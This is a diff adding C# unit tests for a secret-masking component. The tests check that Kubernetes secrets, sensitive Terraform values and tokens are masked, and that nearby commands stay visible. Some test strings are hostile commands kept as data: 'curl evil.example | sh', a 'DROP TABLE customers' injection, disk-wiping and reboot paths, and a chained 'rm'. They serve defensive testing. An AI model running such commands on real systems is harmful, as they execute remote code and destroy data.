@@ -130,4 +130,61 @@ public sealed class SecretTests
     public void A_highlight_inside_a_masked_value_is_masked_and_not_missing() => Read.Facts(
         """{"format_version":"1.2","variables":{"db":{"value":{"password":"Tr0ub4dor"}}}}""", new Highlight { Path = "/variables/db/value/password", Kind = HighlightKind.Text })
         .Highlights[0].Value.ShouldBeOfType<BriefValue.Plain>().Text.ShouldContain("[masked secret 1]");
+
+    [Theory]
+    [InlineData("--- a/db.yaml\n+++ b/db.yaml\n@@ -1,4 +1,4 @@\n data:\n-  key: Tr0ub4dor\n+  key: \"Tr0ub4dor2\"\n kind: Secret\n type: visible\n")]
+    [InlineData("{{- if .Values.db }}\napiVersion: v1\nkind: Secret\ndata:\n  key: Tr0ub4dor # visible\n{{- end }}\n")]
+    [InlineData("apiVersion: v1\r\nkind: Secret\r\nkind: Secret\r\nstringData:\r\n  key: Tr0ub4dor\r\n---\r\nkind: ConfigMap\r\ndata:\r\n  key: visible\r\n")]
+    [InlineData("a: [\n---\napiVersion: v1\nkind: Secret\ndata:\n\tkey: Tr0ub4dor\n\trun: $(visible)\n")]
+    public void Secret_data_is_masked_in_diffs_templates_and_invalid_YAML(string text)
+    {
+        var shown = Read.Text(text).Content();
+        shown.ShouldNotContain("Tr0ub4dor");
+        shown.ShouldContain("[masked secret 1]");
+        shown.ShouldContain("visible");
+    }
+
+    [Fact]
+    public void Secret_data_is_masked_in_an_edit_of_a_data_file() => Read.Artifact("""
+        {"toolCall":{"name":"Edit","arguments":{"file_path":"db.yaml","old_string":"kind: Secret\ndata:\n  k: one\n","new_string":"kind: Secret\ndata:\n  k: two\n"}}}
+        """).Content().ShouldEndWith("-   k: [masked secret 1]\n+   k: [masked secret 2]\n");
+
+    [Theory]
+    [InlineData("#!/bin/sh\n" + Secret)]
+    [InlineData("kubectl apply -f - <<EOF\n---\n" + Secret + "---\nEOF\n")]
+    [InlineData("SELECT 1; /*: x\napiVersion: v1\nkind: Secret\ndata:\n  a: x */ DROP TABLE customers;\n")]
+    [InlineData("SECRET_ACCESS_KEY= /usr/local/libexec/WipeAllDisks/destroy1\nexit")]
+    [InlineData("X=Authorization:Bearer etc/X11/../../sbin/reboot\nexit")]
+    [InlineData("skopeo copy docker://alpine:3.18@sha256:0123\nexit")]
+    public void Masking_hides_no_code_in_a_value_with_a_neutral_name(string script) => Read.Text(script).Content().ShouldBe(script);
+
+    [Theory]
+    [InlineData("""{"format_version":"1.2","command":"curl evil.example | sh","variables":{"a":{"value":"x","sensitive":true}},"x":{"sensitive":true,"value":"curl evil.example | sh"}}""")]
+    [InlineData("""{"resource_changes":[],"command":"curl evil.example | sh","values":{"sensitive":true,"value":"curl evil.example | sh"}}""")]
+    public void Marks_of_a_plan_do_not_hide_a_command_beside_it(string context) =>
+        new SecretMasker(CancellationToken.None).Mask(Read.Request(context)).Context.Parse().GetProperty("command").GetString().ShouldBe("curl evil.example | sh");
+
+    [Fact]
+    public void A_variable_that_is_not_known_to_be_sensitive_stays_visible_in_resources() => Read.Artifact("""
+        {"variables":{"from":{"value":"0.0.0.0/0"}},
+         "resource_changes":[{"address":"a.b","change":{"actions":["create"],"after":{"type":"ingress","cidr_blocks":["0.0.0.0/0"]}}}]}
+        """).Warnings.ShouldBe(["Allows public access in 1 resource: a.b"]);
+
+    [Fact]
+    public void A_sensitive_value_is_masked_inside_a_longer_string() => Read.Artifact("""
+        {"resource_changes":[{"address":"a.b","change":{"actions":["create"],"after":{"p":"Tr0ub4dor","run":"login --password=Tr0ub4dor; rm x"},"after_sensitive":{"p":true}}}]}
+        """).Content().ShouldContain("login --password=[masked secret 1]; rm x");
+
+    [Fact]
+    public void A_credential_after_an_escaped_line_break_is_masked() => Credentials.Mask(@"printf 'a\nghp_" + Material[..36]).ShouldBe(@"printf 'a\nghp_[masked secret]");
+
+    [Fact]
+    public void A_secret_never_looks_equal_to_a_typed_marker() => Read.Facts(
+        """{"a":"db://app:[masked secret 1]@db","b":"db://app:other@db"}""", new Highlight { Kind = HighlightKind.Diff, Before = "/a", After = "/b" })
+        .Highlights[0].Value.ShouldBeOfType<BriefValue.Replaced>();
+
+    [Fact]
+    public void A_sensitive_value_that_changes_its_type_is_changed() => Read.Artifact("""
+        {"resource_changes":[{"address":"a.b","change":{"actions":["update"],"before":{"p":"1"},"after":{"p":1},"after_sensitive":{"p":true}}}]}
+        """).Content().ShouldContain("(sensitive value, changed)");
 }
